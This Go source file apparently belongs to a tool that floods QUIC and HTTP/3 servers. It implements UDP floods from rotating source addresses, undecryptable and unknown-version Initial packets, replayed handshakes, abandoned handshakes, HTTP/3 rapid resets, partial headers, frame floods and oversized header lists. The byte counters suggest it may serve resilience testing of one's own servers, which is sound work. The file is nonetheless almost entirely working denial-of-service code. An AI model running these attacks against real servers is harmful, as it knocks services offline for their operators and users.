package main

import (
	"context"
	"crypto/rand"
	"crypto/tls"
	"encoding/binary"
	"net"
	"strings"
	"sync"
	"time"

	"github.com/quic-go/quic-go"
	"github.com/quic-go/quic-go/http3"
)

// udpFlood sends generated datagrams from rotating sockets without completing address validation.
func udpFlood(next func(i int) []byte) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		to, err := net.ResolveUDPAddr("udp", a.addr)
		if err != nil {
			return nil, err
		}
		var sockets []*net.UDPConn
		for i := range 64 {
			c, err := net.DialUDP("udp", &net.UDPAddr{IP: sourceIP(int64(i))}, to)
			if err != nil {
				return nil, err
			}
			sockets = append(sockets, c)
		}
		return func(ctx context.Context) {
			var wg sync.WaitGroup
			for _, c := range sockets {
				wg.Go(func() {
					b := make([]byte, 2<<10)
					for {
						n, err := c.Read(b)
						if n == 0 && err != nil && ctx.Err() != nil {
							return
						}
						a.received.Add(int64(n))
					}
				})
			}
			for i := 0; ctx.Err() == nil; i++ {
				if n, err := sockets[i%len(sockets)].Write(next(i)); err == nil {
					a.sent.Add(int64(n))
					a.connsOrPackets.Add(1)
				}
			}
			for _, c := range sockets {
				c.Close()
			}
			wg.Wait()
		}, nil
	}
}

// quicGarbageFlood sends QUIC Initial packets with random contents, which the server cannot decrypt.
func quicGarbageFlood(a *attacker) (func(context.Context), error) {
	b := make([]byte, 1200)
	_, _ = rand.Read(b) // never fails
	copy(b, "\xc3\x00\x00\x00\x01\x08")
	copy(b[14:], "\x08")
	copy(b[23:], "\x00\x44\x98") // an empty token, then the length of the remaining bytes
	return udpFlood(func(i int) []byte {
		b[6], b[7], b[8] = byte(i), byte(i>>8), byte(i>>16)
		return b
	})(a)
}

// quicUnknownVersion requests a QUIC version that does not exist.
func quicUnknownVersion(a *attacker) (func(context.Context), error) {
	b := make([]byte, 1200)
	copy(b, "\xc0\x1a\x2a\x3a\x4a\x08")
	copy(b[14:], "\x08")
	return udpFlood(func(i int) []byte {
		b[6], b[7] = byte(i), byte(i>>8)
		return b
	})(a)
}

// quicInitialPacketFlood sends prerecorded Initial packets and never continues the handshakes.
func quicInitialPacketFlood(a *attacker) (func(context.Context), error) {
	sink, err := net.ListenUDP("udp", &net.UDPAddr{IP: net.IPv4(127, 0, 0, 1)})
	if err != nil {
		return nil, err
	}
	defer sink.Close()
	var first [][]byte
	for len(first) < 5000 {
		ctx, cancel := context.WithCancel(context.Background())
		conf := lowCostTLSConfig(http3.NextProtoH3)
		conf.MinVersion = tls.VersionTLS13
		done := make(chan struct{})
		go func() {
			defer close(done)
			if c, err := quic.DialAddr(ctx, sink.LocalAddr().String(), conf, &quic.Config{DisablePathMTUDiscovery: true, InitialPacketSize: 1200}); err == nil {
				_ = c.CloseWithError(0, "")
			}
		}()
		b := make([]byte, 2<<10)
		_ = sink.SetReadDeadline(time.Now().Add(time.Second)) // never fails
		n, err := sink.Read(b)
		cancel()
		<-done
		if err != nil {
			return nil, err
		}
		if b[0]&0xf0 == 0xc0 && n >= 1200 { // keep Initial packets, but not the close of the previous connection
			first = append(first, b[:n])
		}
	}
	return udpFlood(func(i int) []byte { return first[i%len(first)] })(a)
}

// quicUnfinishedHandshakes starts handshakes and abandons them after address validation.
func quicUnfinishedHandshakes(a *attacker) (func(context.Context), error) {
	to, err := net.ResolveUDPAddr("udp", a.addr)
	return func(ctx context.Context) {
		conf := lowCostTLSConfig(http3.NextProtoH3)
		conf.MinVersion = tls.VersionTLS13
		conf.VerifyConnection = func(tls.ConnectionState) error { <-ctx.Done(); return ctx.Err() }
		var wg sync.WaitGroup
		for i := range int64(attackSourceAddrCount) {
			socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(i)})
			if err != nil {
				continue
			}
			tr := &quic.Transport{Conn: countingPacketConn{socket, a}}
			for range 300 {
				wg.Go(func() {
					for ctx.Err() == nil {
						a.connsOrPackets.Add(1)
						_, _ = tr.Dial(ctx, to, conf, nil) // expected to fail
					}
				})
			}
			defer socket.Close()
		}
		wg.Wait()
	}, err
}

// quicStreamAttack repeats an attack on new streams of established connections.
func quicStreamAttack(stream func(*quic.Stream)) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		return func(ctx context.Context) {
			for ctx.Err() == nil {
				a.connsOrPackets.Add(1)
				socket, err := net.ListenUDP("udp", &net.UDPAddr{IP: sourceIP(a.connsOrPackets.Load())})
				if err != nil {
					continue
				}
				to, _ := net.ResolveUDPAddr("udp", a.addr) // the address is known to be valid
				c, err := quic.Dial(ctx, countingPacketConn{socket, a}, to, lowCostTLSConfig(http3.NextProtoH3), nil)
				for err == nil {
					var s *quic.Stream
					if s, err = c.OpenStreamSync(ctx); err == nil {
						stream(s)
					}
				}
				if c != nil {
					_ = c.CloseWithError(0, "")
				}
				socket.Close()
			}
		}, nil
	}
}

// countingPacketConn wraps a UDP socket and adds its traffic to the attacker's byte counters.
type countingPacketConn struct {
	net.PacketConn
	attacker *attacker
}

func (c countingPacketConn) ReadFrom(p []byte) (int, net.Addr, error) {
	n, from, err := c.PacketConn.ReadFrom(p)
	c.attacker.received.Add(int64(n))
	return n, from, err
}

func (c countingPacketConn) WriteTo(p []byte, to net.Addr) (int, error) {
	n, err := c.PacketConn.WriteTo(p, to)
	c.attacker.sent.Add(int64(n))
	return n, err
}

// h3Request builds a HEADERS frame from QPACK static table entries, the host, and the encoded headers in more.
func h3Request(method, more string) []byte {
	fields := "\x00\x00" + method + "\xd7\xc1\x50\x09" + host + more // https, /, and :authority with its value
	return append(binary.BigEndian.AppendUint16([]byte{1}, 0x4000|uint16(len(fields))), fields...)
}

var (
	h3GetRequest     = h3Request("\xd1", "")
	h3PostRequest    = h3Request("\xd4", "")
	h3ManyHeaders    = h3Request("\xd1", strings.Repeat("\x21a\x01b", 120)) // length-prefixed names and values
	h3TooManyHeaders = h3Request("\xd1", strings.Repeat("\x21a\x01b", 400))
)

// h3SendAndCancel sends a request and abandons it.
func h3SendAndCancel(head []byte) func(*quic.Stream) {
	return func(s *quic.Stream) {
		_, _ = s.Write(head)
		_ = s.Close()
		s.CancelRead(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
	}
}

// h3FrameFlood starts a request and then sends empty frames.
func h3FrameFlood(frame string) func(*quic.Stream) {
	b := []byte(strings.Repeat(frame, writeBatchBytes/len(frame)))
	return func(s *quic.Stream) {
		_, err := s.Write(h3PostRequest)
		for i := 0; err == nil && i < 64; i++ {
			_, err = s.Write(b)
		}
		s.CancelWrite(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
		s.CancelRead(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
	}
}

var h3RapidResets = quicStreamAttack(func(s *quic.Stream) {
	_, _ = s.Write(h3GetRequest)
	s.CancelWrite(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
	s.CancelRead(quic.StreamErrorCode(http3.ErrCodeRequestCanceled))
})

var h3PartialHeaders = quicStreamAttack(func(s *quic.Stream) { _, _ = s.Write(h3GetRequest[:5]) })
